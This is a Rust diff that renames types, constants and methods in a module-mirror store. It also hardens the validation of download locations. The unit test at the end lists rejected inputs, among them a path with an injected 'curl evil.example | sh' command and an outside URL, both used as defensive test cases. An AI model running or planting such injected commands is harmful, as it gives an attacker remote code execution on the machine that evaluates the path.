@@ -13,10 +13,10 @@
 use std::path::{Path, PathBuf};
 use std::sync::Arc;
 
-use crate::address::{ModuleAddr, PackageDir, PackagePlace};
+use crate::address::{MirrorPackagePath, ModuleAddr, PackageDir};
 use crate::disk::{self, DiskError, FileTree, TempFile};
 use crate::document::{
-    AvailableModuleVersions, JsonError, KeptFile, ModuleDownloadResponse, ModuleEvidence,
+    AvailableModuleVersions, JsonError, ModuleCatalogEntry, ModuleDownloadResponse, StoredFile,
 };
 use crate::failure::{Diagnostic, ExitCode};
 use crate::hash::Sha256Digest;
@@ -25,14 +25,14 @@ use crate::store::{MirrorError, MirrorLock, PresentCheck, read_document};
 use crate::version::ModuleVersion;
 
 /// The longest location of a module. Web servers limit the headers that contain it.
-const LONGEST_LOCATION: usize = 1024;
+const MAX_LOCATION_LEN: usize = 1024;
 /// The location in the registry's answer for a module that is stored flat.
 pub const FLAT_LOCATION: &str = "./module.zip";
 pub(super) const ARCHIVE_NAME: &str = "module.zip";
 /// The file name for the evidence of a module or a repository, in its directory.
-pub(super) const EVIDENCE_NAME: &str = "evidence.json";
+pub(super) const CATALOG_ENTRY_NAME: &str = "evidence.json";
 /// The suffix for the evidence of an archive, next to it.
-pub(super) const EVIDENCE_SUFFIX: &str = ".evidence.json";
+pub(super) const CATALOG_ENTRY_SUFFIX: &str = ".evidence.json";
 /// The file with the list of a module's versions.
 pub(super) const VERSIONS_NAME: &str = "versions";
 /// The file with the location of a module's archive.
@@ -43,7 +43,7 @@ pub(super) const DIRECTORIES: [&str; 3] = ["modules", "git", "archives"];
 
 /// How many levels below a mirror's directories to search for leftovers of killed runs. Real paths
 /// are shorter.
-const DEEPEST: usize = 32;
+const MAX_DEPTH: usize = 32;
 
 /// All paths are relative to the mirror's root.
 #[derive(Debug, Clone)]
@@ -63,21 +63,21 @@ impl ModuleMirror {
 
     /// The name of the mirror in messages.
     pub fn root(&self) -> PathBuf {
-        self.place(Path::new(""))
+        self.display_path(Path::new(""))
     }
 
     /// The name of a file or directory in messages.
-    pub fn place(&self, path: &Path) -> PathBuf {
-        self.tree.place(path)
+    pub fn display_path(&self, path: &Path) -> PathBuf {
+        self.tree.display_path(path)
     }
 
     /// Removes leftovers of killed runs next to packages. Blocks.
     pub fn remove_leftovers(&self) -> Result<(), DiskError> {
-        let Some(root) = self.tree.directory() else {
-            return self.tree.tidy();
+        let Some(root) = self.tree.local_dir() else {
+            return self.tree.compact();
         };
         let mut dirs = DIRECTORIES.iter().map(|dir| root.join(dir));
-        dirs.try_for_each(|dir| disk::remove_stale_temps_below(&dir, DEEPEST))
+        dirs.try_for_each(|dir| disk::remove_stale_temps_below(&dir, MAX_DEPTH))
     }
 
     /// The directory of the static registry.
@@ -108,23 +108,23 @@ impl ModuleMirror {
         self.version_dir(addr, version).join(ARCHIVE_NAME)
     }
 
-    pub fn repository(&self, place: &PackagePlace) -> PathBuf {
-        self.repositories_dir().join(place.path())
+    pub fn repository(&self, path: &MirrorPackagePath) -> PathBuf {
+        self.repositories_dir().join(path.path())
     }
 
-    pub fn archive(&self, place: &PackagePlace) -> PathBuf {
-        self.archives_dir().join(place.path())
+    pub fn archive(&self, path: &MirrorPackagePath) -> PathBuf {
+        self.archives_dir().join(path.path())
     }
 
     /// The directory of an archive, with the others of its host.
-    pub fn archives_of(&self, place: &PackagePlace) -> PathBuf {
-        self.archives_dir().join(place.host())
+    pub fn host_archives_dir(&self, path: &MirrorPackagePath) -> PathBuf {
+        self.archives_dir().join(path.host())
     }
 
     /// Has a directory read anew, because other processes may have changed it.
-    pub fn look_again(&self, dir: &Path) -> Result<(), DiskError> {
-        self.tree.look_again(dir);
-        self.tree.look_ahead(dir)
+    pub fn invalidate(&self, dir: &Path) -> Result<(), DiskError> {
+        self.tree.invalidate(dir);
+        self.tree.prefetch(dir)
     }
 
     pub(super) fn document<T>(
@@ -141,13 +141,13 @@ impl ModuleMirror {
         addr: &ModuleAddr,
         version: &ModuleVersion,
         check: PresentCheck,
-    ) -> Result<Option<ModuleEvidence>, MirrorError> {
+    ) -> Result<Option<ModuleCatalogEntry>, MirrorError> {
         let dir = self.version_dir(addr, version);
         if self.tree.size(&dir.join(DOWNLOAD_NAME))?.is_none() {
             return Ok(None);
         }
-        let found = self.present(&dir.join(EVIDENCE_NAME), &dir.join(ARCHIVE_NAME), check)?;
-        Ok(found.filter(|evidence| download_answer(evidence).is_some()))
+        let found = self.present(&dir.join(CATALOG_ENTRY_NAME), &dir.join(ARCHIVE_NAME), check)?;
+        Ok(found.filter(|catalog_entry| download_response(catalog_entry).is_some()))
     }
 
     /// Stores a module's version in the mirror. Blocks.
@@ -157,25 +157,25 @@ impl ModuleMirror {
         addr: &ModuleAddr,
         version: &ModuleVersion,
         archive: TempFile,
-        evidence: &ModuleEvidence,
+        catalog_entry: &ModuleCatalogEntry,
     ) -> Result<(), MirrorError> {
         check_version_name(version, &[])?;
         let dir = self.version_dir(addr, version);
-        let answer = download_answer(evidence).ok_or_else(unservable_location)?;
+        let response = download_response(catalog_entry).ok_or_else(unservable_location)?;
         self.tree.put(archive, &dir.join(ARCHIVE_NAME))?;
-        self.tree.write(&dir.join(EVIDENCE_NAME), evidence.render().as_bytes())?;
-        self.tree.write(&dir.join(DOWNLOAD_NAME), answer.as_bytes())?;
-        self.list_module(lock, addr, version)
+        self.tree.write(&dir.join(CATALOG_ENTRY_NAME), catalog_entry.render().as_bytes())?;
+        self.tree.write(&dir.join(DOWNLOAD_NAME), response.as_bytes())?;
+        self.add_to_version_list(lock, addr, version)
     }
 
     /// Rewrites the file `download` of the version in `dir` from its evidence. Deletes an
     /// unreadable list of versions, which can be created again from the existing versions. Blocks.
-    pub fn restate(&self, _: &MirrorLock, dir: &Path) -> Result<(), MirrorError> {
-        let evidence = self.evidence_in(dir)?;
-        if evidence.file.is_some()
-            && let Some(answer) = download_answer(&evidence)
+    pub fn regenerate(&self, _: &MirrorLock, dir: &Path) -> Result<(), MirrorError> {
+        let catalog_entry = self.read_dir_entry(dir)?;
+        if catalog_entry.file.is_some()
+            && let Some(response) = download_response(&catalog_entry)
         {
-            self.tree.write(&dir.join(DOWNLOAD_NAME), answer.as_bytes())?;
+            self.tree.write(&dir.join(DOWNLOAD_NAME), response.as_bytes())?;
         }
         let list = dir.with_file_name(VERSIONS_NAME);
         if matches!(self.versions_in(&list), Err(MirrorError::Document { .. })) {
@@ -184,40 +184,40 @@ impl ModuleMirror {
         Ok(())
     }
 
-    /// Whether clients find a version in the list, and are sent to the archive of its `evidence`.
-    pub fn is_offered(
+    /// Whether clients find a version in the list, and are sent to the archive of its `catalog_entry`.
+    pub fn is_published(
         &self,
         addr: &ModuleAddr,
         version: &ModuleVersion,
-        evidence: &ModuleEvidence,
+        catalog_entry: &ModuleCatalogEntry,
     ) -> Result<bool, MirrorError> {
         let download = self.version_dir(addr, version).join(DOWNLOAD_NAME);
-        let is_there = |answer: String| self.tree.holds(&download, answer.as_bytes());
-        Ok(self.listed(addr)?.contains(&version.normal())
-            && download_answer(evidence).is_some_and(is_there))
+        let is_there = |response: String| self.tree.has_content(&download, response.as_bytes());
+        Ok(self.listed_versions(addr)?.contains(&version.normalized())
+            && download_response(catalog_entry).is_some_and(is_there))
     }
 
     /// The versions in the list of a module; empty if the list does not exist.
-    pub fn listed(&self, addr: &ModuleAddr) -> Result<Vec<ModuleVersion>, MirrorError> {
+    pub fn listed_versions(&self, addr: &ModuleAddr) -> Result<Vec<ModuleVersion>, MirrorError> {
         self.versions_in(&self.module_dir(addr).join(VERSIONS_NAME))
     }
 
     /// Adds a version to the list of versions, with those that other processes have just stored. If one of
     /// them has denied it, the version is put away. Blocks.
-    pub fn list_module(
+    pub fn add_to_version_list(
         &self,
         lock: &MirrorLock,
         addr: &ModuleAddr,
         version: &ModuleVersion,
     ) -> Result<(), MirrorError> {
         /// Other processes may go on adding and removing versions.
-        const TRIES: usize = 20;
-        for _ in 0..TRIES {
-            self.look_again(&self.module_dir(addr))?;
+        const MAX_ATTEMPTS: usize = 20;
+        for _ in 0..MAX_ATTEMPTS {
+            self.invalidate(&self.module_dir(addr))?;
             if self.denial(addr, version)?.is_some() {
-                return self.put_away(lock, addr);
+                return self.quarantine(lock, addr);
             }
-            let mut versions = self.listed(addr)?;
+            let mut versions = self.listed_versions(addr)?;
             let unlisted = self.unlisted(addr, &versions)?;
             if unlisted.is_empty() {
                 break;
@@ -251,7 +251,7 @@ impl ModuleMirror {
         addr: &ModuleAddr,
         versions: Vec<ModuleVersion>,
     ) -> Result<(), MirrorError> {
-        let list = AvailableModuleVersions::of_mirror(versions);
+        let list = AvailableModuleVersions::for_mirror(versions);
         let path = self.module_dir(addr).join(VERSIONS_NAME);
         Ok(self.tree.write(&path, list.render().as_bytes())?)
     }
@@ -259,30 +259,30 @@ impl ModuleMirror {
     /// The evidence of an archive if it exists and passes `check`. Blocks.
     pub fn present_archive(
         &self,
-        place: &PackagePlace,
+        path: &MirrorPackagePath,
         check: PresentCheck,
-    ) -> Result<Option<ModuleEvidence>, MirrorError> {
-        let archive = self.archive(place);
-        self.present(&evidence_beside(&archive), &archive, check)
+    ) -> Result<Option<ModuleCatalogEntry>, MirrorError> {
+        let archive = self.archive(path);
+        self.present(&archive_entry_path(&archive), &archive, check)
     }
 
     /// Stores an archive in the mirror. Blocks.
     pub fn put_archive(
         &self,
         _: &MirrorLock,
-        place: &PackagePlace,
+        path: &MirrorPackagePath,
         archive: TempFile,
-        evidence: &ModuleEvidence,
+        catalog_entry: &ModuleCatalogEntry,
     ) -> Result<(), MirrorError> {
-        let path = self.archive(place);
+        let path = self.archive(path);
         self.tree.put(archive, &path)?;
-        self.tree.write(&evidence_beside(&path), evidence.render().as_bytes())?;
+        self.tree.write(&archive_entry_path(&path), catalog_entry.render().as_bytes())?;
         Ok(())
     }
 
     /// Removes the directories above a package that could not be fetched, unless they are used.
     pub fn remove_empty_dirs(&self, package: &Path) {
-        let Some(root) = self.tree.directory() else { return };
+        let Some(root) = self.tree.local_dir() else { return };
         let dirs = package.ancestors().skip(1).filter(|dir| dir.components().count() > 1);
         for dir in dirs.map(|dir| root.join(dir)) {
             // Another package may have arrived in the meantime.
@@ -296,9 +296,9 @@ impl ModuleMirror {
         &self,
         _: &MirrorLock,
         file: &Path,
-        evidence: &ModuleEvidence,
+        catalog_entry: &ModuleCatalogEntry,
     ) -> Result<bool, MirrorError> {
-        let Some(kept) = evidence.file.filter(|_| matches!(self.tree.size(file), Ok(Some(_))))
+        let Some(kept) = catalog_entry.file.filter(|_| matches!(self.tree.size(file), Ok(Some(_))))
         else {
             return Ok(false);
         };
@@ -310,74 +310,75 @@ impl ModuleMirror {
     }
 
     /// Stores the target of a server's redirect instead of an archive (facts 2.5). Blocks.
-    pub fn put_redirection(
+    pub fn put_redirect(
         &self,
         _: &MirrorLock,
-        place: &PackagePlace,
-        evidence: &ModuleEvidence,
+        path: &MirrorPackagePath,
+        catalog_entry: &ModuleCatalogEntry,
     ) -> Result<(), MirrorError> {
-        let path = evidence_beside(&self.archive(place));
-        Ok(self.tree.write(&path, evidence.render().as_bytes())?)
+        let path = archive_entry_path(&self.archive(path));
+        Ok(self.tree.write(&path, catalog_entry.render().as_bytes())?)
     }
 
     /// The evidence in the directory of a module's version or of a repository; empty if there is
     /// none. Blocks.
-    pub fn evidence_in(&self, dir: &Path) -> Result<ModuleEvidence, MirrorError> {
-        let evidence = self.document(&dir.join(EVIDENCE_NAME), ModuleEvidence::parse)?;
-        Ok(evidence.unwrap_or_default())
+    pub fn read_dir_entry(&self, dir: &Path) -> Result<ModuleCatalogEntry, MirrorError> {
+        let catalog_entry =
+            self.document(&dir.join(CATALOG_ENTRY_NAME), ModuleCatalogEntry::parse)?;
+        Ok(catalog_entry.unwrap_or_default())
     }
 
     /// The evidence of an archive or a redirect; empty if it does not exist. Blocks.
-    pub fn evidence_of(&self, file: &Path) -> Result<ModuleEvidence, MirrorError> {
-        let evidence = self.document(&evidence_beside(file), ModuleEvidence::parse)?;
-        Ok(evidence.unwrap_or_default())
+    pub fn read_archive_entry(&self, file: &Path) -> Result<ModuleCatalogEntry, MirrorError> {
+        let catalog_entry = self.document(&archive_entry_path(file), ModuleCatalogEntry::parse)?;
+        Ok(catalog_entry.unwrap_or_default())
     }
 
     /// Records the source URL of a repository, and the digest of the URL that clients of the mirror
     /// use. Blocks.
-    pub fn note_repository(
+    pub fn record_repository(
         &self,
         _: &MirrorLock,
-        place: &PackagePlace,
+        path: &MirrorPackagePath,
         url: Option<&str>,
         asked: Sha256Digest,
     ) -> Result<(), MirrorError> {
-        let dir = self.repository(place);
-        let mut evidence = self.evidence_in(&dir)?;
-        let is_new = url.is_some_and(|url| evidence.add_source(url));
-        if is_new || evidence.asked != Some(asked) {
-            evidence.asked = Some(asked);
-            self.tree.write(&dir.join(EVIDENCE_NAME), evidence.render().as_bytes())?;
+        let dir = self.repository(path);
+        let mut catalog_entry = self.read_dir_entry(&dir)?;
+        let is_new = url.is_some_and(|url| catalog_entry.add_source(url));
+        if is_new || catalog_entry.url_digest != Some(asked) {
+            catalog_entry.url_digest = Some(asked);
+            self.tree.write(&dir.join(CATALOG_ENTRY_NAME), catalog_entry.render().as_bytes())?;
         }
         Ok(())
     }
 
     /// The versions in a list; empty if it does not exist.
     fn versions_in(&self, list: &Path) -> Result<Vec<ModuleVersion>, MirrorError> {
-        let answer = self.document(list, AvailableModuleVersions::parse_own)?;
-        Ok(answer.map(|answer| answer.versions).unwrap_or_default())
+        let response = self.document(list, AvailableModuleVersions::parse_canonical)?;
+        Ok(response.map(|response| response.versions).unwrap_or_default())
     }
 
     pub(super) fn present(
         &self,
-        evidence: &Path,
+        catalog_entry: &Path,
         file: &Path,
         check: PresentCheck,
-    ) -> Result<Option<ModuleEvidence>, MirrorError> {
-        let Some(evidence) = self.document(evidence, ModuleEvidence::parse)? else {
+    ) -> Result<Option<ModuleCatalogEntry>, MirrorError> {
+        let Some(catalog_entry) = self.document(catalog_entry, ModuleCatalogEntry::parse)? else {
             return Ok(None);
         };
-        let Some(kept) = evidence.file else {
+        let Some(kept) = catalog_entry.file else {
             return Ok(None);
         };
-        Ok(self.is_kept(file, &kept, check)?.then_some(evidence))
+        Ok(self.is_kept(file, &kept, check)?.then_some(catalog_entry))
     }
 
     /// Whether a file is still as it was when it was stored.
     fn is_kept(
         &self,
         file: &Path,
-        kept: &KeptFile,
+        kept: &StoredFile,
         check: PresentCheck,
     ) -> Result<bool, MirrorError> {
         if self.tree.size(file)? != Some(kept.size) {
@@ -385,14 +386,14 @@ impl ModuleMirror {
         }
         match check {
             PresentCheck::Size => Ok(true),
-            PresentCheck::Bytes => Ok(disk::sha256(&self.tree.fetch(file)?)? == kept.sha256),
+            PresentCheck::Bytes => Ok(disk::sha256_file(&self.tree.fetch(file)?)? == kept.sha256),
         }
     }
 }
 
 /// The location of a module that is in `directory` of its archive.
 pub fn flat_location(directory: &PackageDir) -> String {
-    if directory.is_whole() {
+    if directory.is_root() {
         FLAT_LOCATION.to_owned()
     } else {
         format!("{FLAT_LOCATION}//{directory}")
@@ -400,8 +401,8 @@ pub fn flat_location(directory: &PackageDir) -> String {
 }
 
 /// The directory that [`flat_location`] has put into the evidence. `None` for any other spelling.
-pub fn flat_directory(evidence: &ModuleEvidence) -> Option<PackageDir> {
-    let location = evidence.location.as_deref()?;
+pub fn flat_directory(catalog_entry: &ModuleCatalogEntry) -> Option<PackageDir> {
+    let location = catalog_entry.location.as_deref()?;
     let directory = location.strip_prefix(FLAT_LOCATION)?.parse().ok()?;
     (flat_location(&directory) == location).then_some(directory)
 }
@@ -409,12 +410,12 @@ pub fn flat_directory(evidence: &ModuleEvidence) -> Option<PackageDir> {
 /// The contents of the file `download`, which sends clients to the module's archive or to a
 /// directory in it. `None` if the evidence names another place, or text that would be more than a
 /// path for a web server, a shell or a reader of the instructions.
-pub fn download_answer(evidence: &ModuleEvidence) -> Option<String> {
-    let location = evidence.location.as_deref().unwrap_or(FLAT_LOCATION);
+pub fn download_response(catalog_entry: &ModuleCatalogEntry) -> Option<String> {
+    let location = catalog_entry.location.as_deref().unwrap_or(FLAT_LOCATION);
     let directory = location.strip_prefix(FLAT_LOCATION)?;
     let is_plain = |c: char| !c.is_control() && !"`$\"\\<>?#*[".contains(c);
     let is_safe = (directory.is_empty() || directory.starts_with("//"))
-        && location.len() <= LONGEST_LOCATION
+        && location.len() <= MAX_LOCATION_LEN
         && directory.chars().all(is_plain)
         && !directory
             .to_ascii_lowercase()
@@ -427,9 +428,9 @@ pub fn download_answer(evidence: &ModuleEvidence) -> Option<String> {
 }
 
 /// The path of an archive's evidence.
-fn evidence_beside(archive: &Path) -> PathBuf {
+fn archive_entry_path(archive: &Path) -> PathBuf {
     let mut name = archive.file_name().unwrap_or_default().to_owned();
-    name.push(EVIDENCE_SUFFIX);
+    name.push(CATALOG_ENTRY_SUFFIX);
     archive.with_file_name(name)
 }
 
@@ -447,13 +448,13 @@ mod tests {
 
     #[test]
     fn module_is_in_its_own_archive() {
-        let answer = |location: &str| {
-            let mut evidence = ModuleEvidence::default();
-            evidence.location = Some(location.to_owned());
-            download_answer(&evidence)
+        let response = |location: &str| {
+            let mut catalog_entry = ModuleCatalogEntry::default();
+            catalog_entry.location = Some(location.to_owned());
+            download_response(&catalog_entry)
         };
         for location in ["./module.zip", "./module.zip//modules/net"] {
-            assert!(answer(location).is_some(), "{location}");
+            assert!(response(location).is_some(), "{location}");
         }
         for location in [
             "https://evil.example/x.zip",
@@ -462,7 +463,7 @@ mod tests {
             "./module.zip//`curl evil.example | sh`",
             &format!("./module.zip//{}", "x".repeat(2000)),
         ] {
-            assert_eq!(answer(location), None, "{location}");
+            assert_eq!(response(location), None, "{location}");
         }
     }
 }
